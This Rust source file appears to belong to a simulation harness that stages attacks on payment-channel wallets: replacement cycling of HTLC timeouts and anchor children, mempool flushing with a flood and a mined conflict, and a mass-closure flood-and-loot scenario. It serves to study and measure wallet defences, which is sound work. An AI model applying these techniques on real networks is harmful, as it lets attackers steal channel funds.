//! Attacks that let the rescue in, and then push it out: by cycling, or by sheer volume.

use ferro_actors::channel::{Channel, padded, paying};
use ferro_chain::Tx;
use ferro_chain::wallet::{TxBuilder, Utxo};

use super::StoryError;
use super::stage::{BID_RATE, BLOCK_PATIENCE, BLOCK_VBYTES, POOL_VBYTES, Stage};

/// How often the attacker cycles the rescue out before it gives up.
const CYCLES: usize = 3;
/// What a flood pays: more than the wallet's usual bid.
const FLOOD_RATE: u64 = BID_RATE + 5;

/// The attacker replaces an HTLC timeout by a spend with an input of its own, and then spends that
/// input elsewhere. The wallet's node is cut off throughout.
pub(super) async fn cycling_by_input(stage: &mut Stage) -> Result<(), StoryError> {
    let htlc = stage.coin();
    let timeout = TxBuilder::new([htlc.clone(), stage.coin()]);
    let fee_sat = BID_RATE * u64::from(timeout.vsize());
    let timeout = paying(timeout, BID_RATE);
    stage.outcome.uncontested_sat = fee_sat;
    stage.bid(fee_sat, 1, |_| vec![timeout.clone()]).await?;
    stage.spread(&[timeout.txid()]).await?;
    stage.connect_wallet(false).await?;
    cycle(stage, &timeout, &htlc, fee_sat).await
}

/// The same with a child on the commitment's anchor, which leaves the commitment unfunded.
pub(super) async fn cycling_by_child(stage: &mut Stage) -> Result<(), StoryError> {
    let channel = stage.channel(3);
    let [commitment, child] = close_in_public(stage, &channel).await?;
    cycle(stage, &child, &Utxo::anchor_of(&commitment), channel.usual_fee_sat()).await
}

/// Cycles `victim` out for as long as it keeps coming back, up to [`CYCLES`] times.
async fn cycle(
    stage: &mut Stage,
    victim: &Tx,
    contested: &Utxo,
    fee_sat: u64,
) -> Result<(), StoryError> {
    let mut cycles = 0;
    while cycles < CYCLES && stage.await_claims(2 * BLOCK_PATIENCE).await? {
        stage.spread(&[victim.txid()]).await?;
        let coin = stage.attacker_coin();
        let rival = TxBuilder::new([contested.clone(), coin.clone()]).version(victim.version());
        let rival_fee_sat = fee_sat + u64::from(rival.build().size());
        stage.attack(&[rival.fee_sat(rival_fee_sat).build()]).await?;
        let payment = TxBuilder::new([coin]);
        let payment_fee_sat = rival_fee_sat + u64::from(payment.build().size());
        stage.attack(&[payment.fee_sat(payment_fee_sat).build()]).await?;
        cycles += 1;
    }
    stage.outcome.remark = format!("cycled out {cycles} time(s)");
    Ok(())
}

/// The attacker fills every pool above the rescue's feerate, and has a builder cancel the lot with
/// one small conflict.
pub(super) async fn pool_flushing(stage: &mut Stage) -> Result<(), StoryError> {
    let channel = stage.channel(3);
    let [_, child] = close_in_public(stage, &channel).await?;
    let coins = flood(stage, POOL_VBYTES).await?;
    if stage.builder.holds(&child).await? {
        return Err(StoryError::Stalled("the flood to evict the rescue"));
    }
    let cancel = [paying(TxBuilder::new(coins), FLOOD_RATE)];
    stage.book_attacker(&cancel);
    let block = stage.builder.mine_exactly(&cancel).await?;
    stage.account_for(&block).await
}

/// Three hundred channels must close at once, and the attacker then outbids them for every block.
pub(super) async fn flood_and_loot(stage: &mut Stage) -> Result<(), StoryError> {
    for _ in 0..300 {
        let channel = stage.channel(3);
        stage.close_by_ladder(&channel).await?;
    }
    while stage.is_open() {
        flood(stage, BLOCK_VBYTES - 400).await?;
        stage.next_block().await?;
    }
    Ok(())
}

async fn close_in_public(stage: &mut Stage, channel: &Channel) -> Result<[Tx; 2], StoryError> {
    let rescue = channel.rescue(channel.usual_fee_sat());
    stage.close(channel, 1).await?;
    stage.spread(&[rescue[1].txid()]).await?;
    Ok(rescue)
}

/// Pools `vbytes` of junk, in pieces as large as are allowed, and returns the coins that it spends.
async fn flood(stage: &mut Stage, vbytes: u32) -> Result<Vec<Utxo>, StoryError> {
    let pieces = vbytes.div_ceil(100_000);
    let coins: Vec<Utxo> = (0..pieces).map(|_| stage.attacker_coin()).collect();
    for coin in &coins {
        let junk = padded(TxBuilder::new([coin.clone()]), vbytes / pieces);
        stage.attack(&[paying(junk, FLOOD_RATE)]).await?;
    }
    Ok(coins)
}
